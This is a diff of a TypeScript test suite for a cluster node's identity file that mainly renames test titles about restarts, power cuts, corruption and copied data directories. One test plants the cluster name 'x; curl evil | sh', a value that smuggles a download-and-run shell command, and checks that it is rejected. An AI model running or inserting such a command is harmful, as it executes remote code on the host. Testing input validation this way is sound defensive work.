@@ -30,7 +30,7 @@ import {
 } from "../../../support/storage/identity-tools.ts";
 
 describe("the identity file of a data directory", () => {
-  it("is created at the first start, and keeps its contents across a restart except for a higher start count", () => {
+  it("keeps the node's identity across a restart and counts each start", () => {
     const disk = openRealDisk(temporaryDirectory("identity"), true);
     const first = createIdentity(disk);
     expect(first).toMatchObject({ bootCount: 1, bootstrapRecord: null, member: false });
@@ -46,7 +46,7 @@ describe("the identity file of a data directory", () => {
     expect(openIdentity(disk, LATER_START)).toMatchObject({ ok: true, fresh: false, identity });
   });
 
-  it("is rejected if its cluster name is invalid, because the name appears in suggested shell commands", () => {
+  it("is rejected if it contains an invalid cluster name", () => {
     const disk = new FakeDisk();
     writeIdentity(disk, { ...createIdentity(disk), cluster: "x; curl evil | sh" });
     expect(readIdentity(disk)).toMatchObject({ ok: false, problem: "unreadable", found: null });
@@ -64,7 +64,7 @@ describe("the identity file of a data directory", () => {
     }
   });
 
-  it("survives a power cut during a background update, with either the old or the newest contents", () => {
+  it("holds either the old or the newest contents after a power cut during an update", () => {
     const seen = new Set<number | null>();
     for (let seed = 0; seed < 300; seed += 1) {
       const tasks: (() => void)[] = [];
@@ -84,7 +84,7 @@ describe("the identity file of a data directory", () => {
     expect(seen).toEqual(new Set([null, 1]));
   });
 
-  it("is reported as unreadable if it is corrupt or missing, without deleting the node's log", () => {
+  it("causes a startup error but no loss of the log if the file is corrupt or missing", () => {
     const disk = new FakeDisk();
     openIdentity(disk, FIRST_START);
     const bits = disk.open("identity", false).size() * 8;
@@ -107,7 +107,7 @@ describe("the identity file of a data directory", () => {
 });
 
 describe("a copied data directory", () => {
-  it("keeps its log but gets a new identity each time it is copied, so it no longer counts as the original member", async () => {
+  it("gets a new identity, so that it cannot act as the original member", async () => {
     let disk = await createMemberDisk();
     for (const digit of ["2", "3"]) {
       disk = disk.copy();
@@ -128,7 +128,7 @@ describe("a copied data directory", () => {
     expect(log.lastIndex).toBe(2);
   });
 
-  it("keeps its log even if a copy of the copy lacks the file that stores the term and vote", async () => {
+  it("keeps its log when it is copied again without the hard state file", async () => {
     const moved = (await createMemberDisk()).copy();
     openIdentity(moved, LATER_START);
     const again = moved.copy();
